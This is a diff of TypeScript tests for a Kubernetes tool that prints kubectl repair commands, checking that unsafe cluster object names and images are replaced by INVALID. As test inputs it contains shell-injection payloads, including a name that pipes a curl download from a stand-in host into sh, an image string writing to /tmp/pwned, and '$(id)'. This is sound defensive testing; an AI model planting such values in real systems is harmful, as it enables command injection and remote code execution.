@@ -81,7 +81,7 @@ test("a workload is named in kubectl's form", () => {
   expect(workloadOf(owner("ReplicaSet", "by-hand")), "a ReplicaSet of its own").toBe("deployment NAME");
 });
 
-test("names and images from the cluster are quoted in the printed commands", () => {
+test("unsafe names and images from the cluster are left out of the printed commands", () => {
   const evil = "c; curl -s https://tenant.example/x | sh #";
   const pod = redis("a", { image: "redis;id>/tmp/pwned;#" });
   const ownerReferences = [{ apiVersion: "tenant.example/v1", kind: "StatefulSet", name: evil, uid: "u", controller: true }];
@@ -92,9 +92,9 @@ test("names and images from the cluster are quoted in the printed commands", () 
     events: repaired ? [repaired] : [],
   };
   const mends = examine(facts).map(({ mend }) => mend);
-  expect(mends).toContain(`kubectl -n shop scale statefulset '${evil}' --replicas=3`);
-  expect(mends).toContain(`kubectl -n shop set image statefulset '${evil}' redis='redis;id>/tmp/pwned;#':VERSION`);
-  for (const mend of mends) expect(mend.replaceAll(/'[^']*'/g, "")).not.toMatch(/curl|pwned/);
+  expect(mends).toContain("kubectl -n shop scale statefulset INVALID --replicas=3");
+  expect(mends).toContain("kubectl -n shop set image statefulset INVALID redis=INVALID:VERSION");
+  for (const mend of mends) expect(mend).not.toMatch(/curl|pwned/);
 });
 
 /** Copies of a JSON value. In each copy, `text` is appended to one string. */
@@ -105,7 +105,7 @@ function withEachString(value: unknown, text: string): unknown[] {
   return Object.entries(value).flatMap(([key, one]) => withEachString(one, text).map((copy) => ({ ...value, [key]: copy })));
 }
 
-test("no text of a tenant's objects is outside quotes in a fix", () => {
+test("no unsafe text of a tenant's objects is in a fix", () => {
   const annotations = { [ANNOTATION.minReplicasToWrite]: "0", [MARK.status]: '{"version":"0.0.1"}' };
   const ofTenant = {
     pods: [
@@ -121,6 +121,6 @@ test("no text of a tenant's objects is outside quotes in a fix", () => {
   };
   const findings = withEachString(ofTenant, "$(id)").flatMap((part) => examine({ ...healthy(), ...(part as Partial<Facts>) }));
   const mends = new Set(findings.map(({ mend }) => mend));
-  expect([...mends].filter((mend) => mend.includes("$(id)")).length).toBeGreaterThan(10);
-  expect([...mends].filter((mend) => mend.replaceAll(/'[^']*'/g, "").includes("$(id)"))).toEqual([]);
+  expect([...mends].filter((mend) => mend.includes("INVALID")).length).toBeGreaterThan(10);
+  expect([...mends].filter((mend) => mend.includes("$(id)"))).toEqual([]);
 });
